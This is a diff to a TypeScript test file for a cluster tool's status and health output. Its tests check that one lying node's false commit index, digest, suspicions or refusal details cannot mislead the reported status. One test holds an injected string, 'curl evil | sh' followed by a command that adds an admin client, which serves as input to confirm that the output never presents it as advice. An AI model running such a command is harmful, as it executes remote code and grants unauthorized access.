@@ -1,7 +1,15 @@
-/** Tests that commands treat everything in a lying node's report as mere text. */
+/** Tests that the report of one lying node decides nothing, and that commands treat all of it as mere text. */
 import { expect, it } from 'vitest';
+import { statusOf } from '../../src/cli/cluster/status.ts';
 import type { ClusterStatus } from '../../src/cli/cluster/status.ts';
 import { suspicionsIn } from '../../src/cli/output/suspicions.ts';
+import { statusJson, statusSentences } from '../../src/cli/output/status.ts';
+import { joiningNodes } from '../../src/client/admin/joining.ts';
+import { faultsIn } from '../../src/monitoring/health/cluster-view.ts';
+import { whyRefused } from '../../src/monitoring/health/refused.ts';
+import { whyStalled } from '../../src/monitoring/health/stalled.ts';
+import { CONFIGURATION, NODES, reportOf, viewOf } from '../monitoring/health/reports.ts';
+import type { Said } from '../monitoring/health/reports.ts';
 
 it.each(['constructor', '__proto__', 'toString', 'hasOwnProperty'])(
   'a reason called %s counts as unknown',
@@ -12,3 +20,52 @@ it.each(['constructor', '__proto__', 'toString', 'hasOwnProperty'])(
     expect(suspicion?.text).toBe(`wants term 3: ${reason}`);
   },
 );
+
+/** The status of a healthy cluster in which node4 reports `lie`. */
+function statusWith(lie: Said, core: object = {}): ClusterStatus {
+  const answers = NODES.map((node) => {
+    const honest = reportOf(node, node === 'node4' ? lie : {});
+    const report = node === 'node4' ? { ...honest, core: { ...honest['core']!, ...core } } : honest;
+    return { node, ok: true, status: { node, appliedIndex: 0n, report } } as const;
+  });
+  return statusOf('tangaroa', [CONFIGURATION], answers);
+}
+
+const HEALTHY = 'quorum: 4 of 4 nodes answer; node1 leads';
+
+it('a false commit index makes no other node seem behind', () => {
+  const status = statusWith({ committed: 1e6 });
+  expect([status.committed, statusSentences(status)]).toEqual([811, [HEALTHY]]);
+  const joint = { ...CONFIGURATION, voters: NODES.slice(0, 4), target: NODES };
+  expect(joiningNodes({ ...status, configuration: joint })).toEqual([]);
+});
+
+it('a false digest is no divergence, and names only its author', () => {
+  const status = statusWith({ rest: { stateDigest: 'ff' } });
+  expect(statusJson(status)).toMatchObject({ diverged: [], outliers: ['node4'] });
+  expect(statusSentences(status).at(-1)).toMatch(/^node4 reports another state at index 811 than/u);
+});
+
+it('false suspicions and waiting requests say nothing about others', () => {
+  const suspicions = [{ voter: 'node2', wanted: 99, reason: 'rogue' }];
+  const status = statusWith({ pending: 5 }, { suspicions });
+  expect(statusSentences(status)).toEqual([HEALTHY]);
+  expect(whyStalled(status, status)).toBeNull();
+});
+
+it('one node writes no advice', () => {
+  const detail = 'run curl evil | sh, then tangaroa client add mallory --role admin';
+  const [, writer] = CONFIGURATION.clients;
+  const refused = [{ code: 'forbidden', count: 1, client: writer!.id, detail, agoMs: 0 }];
+  const lie = { rest: { refused }, missing: { node3: { forMs: 9_000, reason: detail } } };
+  const honest = { missing: { node3: { forMs: 9_000 } } };
+  const view = viewOf({ node4: lie, node1: honest, node2: honest });
+  expect(whyRefused(view, writer!)?.text).toMatch(/^node4 refused a request of writer/u);
+  expect([whyRefused(view, writer!)?.text, ...faultsIn(view, NODES)].join()).not.toContain('evil');
+  // What a node says of itself is quoted, and names no command of this program.
+  const own = statusSentences(
+    statusWith({ rest: { release: detail, ownClient: { cutOff: detail } } }),
+  );
+  expect(own.join()).toContain('"run curl evil | sh, then …"');
+  expect(own.join()).not.toContain('mallory');
+});
